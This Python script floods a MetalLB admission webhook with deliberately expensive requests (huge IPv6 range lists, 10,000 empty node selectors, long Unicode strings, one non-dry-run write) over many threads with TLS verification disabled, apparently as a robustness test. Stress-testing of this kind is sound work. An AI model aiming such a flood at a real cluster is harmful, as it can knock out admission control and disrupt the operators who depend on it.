# SPDX-License-Identifier: Apache-2.0
"""Floods the webhook with the most expensive admission requests that it accepts. Runs in a pod.

    hostile_client.py SECONDS CONNECTIONS ADDRESS...

Opens CONNECTIONS connections to port 9443 of each address and reconnects after every third request. Prints the number
of responses by HTTP status.
"""

import collections
import http.client
import json
import ssl
import sys
import threading
import time

POOL, ADVERTISEMENT = "/validate-metallb-io-v1beta1-ipaddresspool", "/validate-metallb-io-v1beta1-l2advertisement"


def review(kind, spec, old=None, dry_run=True):
    meta = {"name": "hostile", "namespace": "metallb-system"}
    obj = {"apiVersion": "metallb.io/v1beta1", "kind": kind, "metadata": meta}
    operation = "UPDATE" if old else "CREATE"
    request = {"uid": "u", "dryRun": dry_run, "operation": operation, "object": {**obj, "spec": spec}}
    if old:
        request["oldObject"] = {**obj, "spec": old}
    envelope = {"apiVersion": "admission.k8s.io/v1", "kind": "AdmissionReview", "request": request}
    return json.dumps(envelope, separators=(",", ":")).encode()


def ranges(count):
    return [f"2001:db8:{i:x}::1-2001:db8:{i:x}:ffff:ffff:ffff:ffff:fffe" for i in range(count)]


def bodies():
    """Yields (path, body): large reviews, small but equally expensive ones, and a write that is not a dry run."""
    texts = [f"{i}" + "\n\u00e4" * 500 for i in range(600)]
    yield POOL, review("IPAddressPool", {"addresses": ranges(4096)}, {"addresses": ranges(4095)})
    yield ADVERTISEMENT, review("L2Advertisement", {"nodeSelectors": [{}] * 10000})
    yield ADVERTISEMENT, review("L2Advertisement", {"interfaces": texts})
    yield ADVERTISEMENT, review("L2Advertisement", {"nodeSelectors": [{}] * 10000})
    yield POOL, review("IPAddressPool", {"addresses": ["198.18.0.0/24"]}, dry_run=False)


class Flood:
    def __init__(self, end):
        self.end, self.bodies = end, list(bodies())
        self.context = ssl._create_unverified_context()
        self.responses = collections.Counter()

    def run(self, address, number):
        connection = None
        while time.monotonic() < self.end:
            path, body = self.bodies[number % len(self.bodies)]
            number += 1
            try:
                connection = connection or http.client.HTTPSConnection(address, 9443, timeout=10, context=self.context)
                connection.request("POST", path, body, {"Content-Type": "application/json"})
                response = connection.getresponse()
                response.read()
                self.responses[response.status] += 1
            except (OSError, http.client.HTTPException) as error:
                self.responses[type(error).__name__] += 1
                connection = None
            if number % 3 == 0 and connection:
                connection.close()
                connection = None


def main():
    seconds, connections, addresses = float(sys.argv[1]), int(sys.argv[2]), sys.argv[3:]
    flood = Flood(time.monotonic() + seconds)
    workers = [(address, number) for address in addresses for number in range(connections)]
    threads = [threading.Thread(target=flood.run, args=args, daemon=True) for args in workers]
    for thread in threads:
        thread.start()
    print("started", flush=True)
    time.sleep(max(0, flood.end - time.monotonic()))
    print(json.dumps(flood.responses), flush=True)


main()
